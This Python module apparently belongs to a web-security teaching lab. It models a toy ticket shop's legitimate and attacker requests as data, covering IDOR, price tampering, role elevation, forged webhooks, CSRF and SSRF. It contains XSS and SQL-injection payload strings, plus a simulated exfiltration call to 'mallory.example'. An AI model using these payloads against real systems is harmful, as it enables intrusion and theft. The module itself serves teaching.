"""The requests that customers and attackers make, as data."""

from __future__ import annotations

from typing import Literal

import msgspec

from labs.catalog.access import signing, urls
from labs.catalog.access.shop import (
    ALICE,
    CONCERT,
    DATABASE,
    GATEWAY,
    MALLORY,
    ORDER_TABLE,
    ORDERS,
    PRICE,
    PROXY,
    SLOW_SEARCH,
)

EXPLOIT = "(exploit)"
REVIEWS = {
    "script": "<script>steal()</script>",
    "capitals": "<SCRIPT>steal()</SCRIPT>",
    "handler": "<img src=x onerror=steal()>",
    "bold": "<b>steal()</b>",
}
THREATS = {
    "spoofing": "Spoofing",
    "tampering": "Tampering",
    "repudiation": "Repudiation",
    "disclosure": "Information disclosure",
    "flood": "Denial of service",
    "elevation": "Elevation of privilege",
}
UNSHOWN = ("time", "purchase")
INJECTION = "' OR '1'='1"
RECORDED_S = -3600  # when Mallory recorded the webhook for her one real payment


class Call(msgspec.Struct, frozen=True, array_like=True):
    method: str
    path: str
    fields: dict[str, str] = {}
    headers: dict[str, str] = {}
    attack: bool = False
    user: str = ""  # whose login it uses, if not the caller's own
    page: str = "shop"  # where in Alice's browser it comes from
    mode: Literal["script", "form"] = "script"
    credentials: bool = True
    to: str = GATEWAY

    def __str__(self) -> str:
        shown = (f"{name}={value}" for name, value in self.fields.items() if name not in UNSHOWN)
        return " ".join((self.method, self.path, *shown))


def read_order(caller: str, number: int, route: str = "current") -> Call:
    own = any(order.id == number and order.customer == caller for order in ORDER_TABLE)
    prefix = "/v1" if route == "old" else ""
    return Call("GET", f"{prefix}/orders/{number}", attack=not own)


def search(caller: str, text: str) -> Call:
    return Call("GET", "/search", {"q": text}, attack=caller == MALLORY and "'" in text)


def buy(price: int = PRICE) -> Call:
    extra = {} if price == PRICE else {"price": str(price)}
    return Call("POST", "/tickets", {"concert": "Muse"} | extra, attack=bool(extra))


def register(role: str) -> Call:
    extra = {} if role == "customer" else {"role": role}
    return Call("POST", "/register", {"name": MALLORY} | extra, attack=bool(extra))


def webhook(kind: str, now_s: int) -> Call:
    """A real one, one that Mallory made up, or the copy that she recorded."""
    payer, time_s = ALICE if kind == "real" else MALLORY, now_s
    if kind == "replayed":
        time_s = RECORDED_S
    fields = {"payer": payer, "paid": str(PRICE), "time": str(time_s)}
    key = b"Mallory's guess" if kind == "forged" else signing.WEBHOOK_KEY
    headers = {"signature": signing.webhook_signature(fields, key)}
    return Call("POST", "/webhook", fields, headers, attack=kind != "real")


def signature_of(call: Call, now_s: int) -> tuple[tuple[str, str], ...]:
    """A row for the picture, if the call is signed."""
    if "signature" not in call.headers:
        return ()
    minutes = (now_s - int(call.fields["time"])) // 60
    signed = f"{minutes} minutes ago" if minutes else "just now"
    return (("HMAC", f"{call.headers['signature'][:8]}, dated {signed}"),)


def from_page(page: str, does: str, credentials: bool = True) -> Call:
    """What a page makes Alice's browser do: `read` her order, or send `json` or a `form`."""
    attack = page != "shop"
    if does == "read":
        return Call("GET", "/orders/1041", attack=attack, page=page, credentials=credentials)
    fields = {"to": MALLORY if attack else ALICE}
    if does == "json":
        headers = {"content-type": "application/json"}
        return Call("PUT", "/delivery", fields, headers, attack=attack, page=page)
    return Call("POST", "/delivery", fields, attack=attack, page=page, mode="form")


def as_user(user: str) -> Call:
    return Call("GET", "/search", {"q": "Muse"}, attack=True, user=user)


def post_review(payload: str, concert: str = CONCERT) -> Call:
    """Storing it does no harm yet, so the attack is judged when Alice reads it."""
    return Call("POST", "/reviews", {"concert": concert, "text": REVIEWS[payload]})


def read_review(concert: str = CONCERT, attack: bool = False) -> Call:
    return Call("GET", "/reviews", {"concert": concert}, attack=attack, mode="form")


def set_picture(kind: str) -> Call:
    return Call("POST", "/picture", {"url": urls.PICTURES[kind]}, attack=kind != "picture")


def dispute(purchase: int) -> Call:
    return Call("POST", "/disputes", {"purchase": str(purchase)}, attack=True)


def threat(name: str, now_s: int) -> Call:
    """A repudiation begins with a real purchase, and a flood repeats its call."""
    forged = signing.issue(ALICE, now_s + 60, key=b"Mallory's guess")
    return {
        "spoofing": Call("GET", "/orders/1041", headers={"token": forged}, attack=True),
        "tampering": buy(1),
        "repudiation": buy(),
        "disclosure": read_order(MALLORY, 1042),
        "flood": Call("GET", SLOW_SEARCH, attack=True),
        "elevation": register("admin"),
    }[name]


# From inside the invoice service
WAYS_TO_THE_TABLE = {
    "database": Call("SELECT", "* FROM customers", attack=True, to=DATABASE),
    "customers": Call("GET", "/customers", attack=True, to=ORDERS),
    "order-list": Call("GET", "/orders", attack=True, to=ORDERS),
}
CALL_HOME = Call("POST", "https://mallory.example/", attack=True, to=PROXY)

BREAK_IN = Call("POST", "/invoices", {"company": EXPLOIT})
ROUTINES = {
    "order": read_order(ALICE, 1041),
    "invoice": Call("GET", "/invoices", {"order": "1041"}),
    "picture": set_picture("picture"),
    "reviews": read_review(),
}
